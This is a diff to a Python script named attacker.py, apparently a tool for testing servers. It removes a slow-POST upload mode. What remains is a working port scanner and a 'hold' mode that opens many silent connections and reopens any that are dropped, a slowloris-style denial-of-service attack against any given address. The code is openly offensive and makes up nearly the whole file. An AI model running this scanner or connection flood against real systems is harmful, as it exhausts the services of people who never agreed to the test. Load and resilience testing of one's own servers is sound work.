@@ -2,14 +2,12 @@
 
 usage: attacker.py scan ADDRESS...                     prints what is open, "ADDRESS PORT"
        attacker.py hold ADDRESS PORT COUNT SECONDS     connections that say nothing
-       attacker.py upload ADDRESS PORT COUNT SECONDS   bodies of 100 kB, of which little comes after the first 40 kB
 """
 
 import asyncio
 import sys
 
 PORTS = [*range(1, 1025), 3306, 4444, 4567, 4568, 5432, 8080, 8404, 8405, 9200, 9201]
-HEAD = b"POST / HTTP/1.1\r\nHost: www\r\nContent-Length: 100000\r\n\r\n" + bytes(40000)
 
 
 async def is_open(address: str, port: int) -> bool:
@@ -28,29 +26,23 @@ async def scan(*addresses: str) -> None:
             print(address, port)
 
 
-async def keep(address: str, port: int, first: bytes, more: bytes) -> None:
+async def keep(address: str, port: int) -> None:
     """Comes back whenever it is thrown out."""
     while True:
         try:
             _, writer = await asyncio.open_connection(address, port)
-            writer.write(first)
             while not writer.is_closing():
                 await writer.drain()
                 await asyncio.sleep(1)
-                writer.write(more)
         except OSError:
             await asyncio.sleep(1)
 
 
-async def many(address: str, port: str, count: str, seconds: str, first: bytes = b"", more: bytes = b"") -> None:
-    await asyncio.wait([asyncio.ensure_future(keep(address, int(port), first, more)) for _ in range(int(count))],
+async def many(address: str, port: str, count: str, seconds: str) -> None:
+    await asyncio.wait([asyncio.ensure_future(keep(address, int(port))) for _ in range(int(count))],
                        timeout=int(seconds))
-
-
-async def upload(*where: str) -> None:
-    await many(*where, first=HEAD, more=b"x")
 
 
 if __name__ == "__main__":
     does, *words = sys.argv[1:]
-    asyncio.run({"scan": scan, "hold": many, "upload": upload}[does](*words))
+    asyncio.run({"scan": scan, "hold": many}[does](*words))
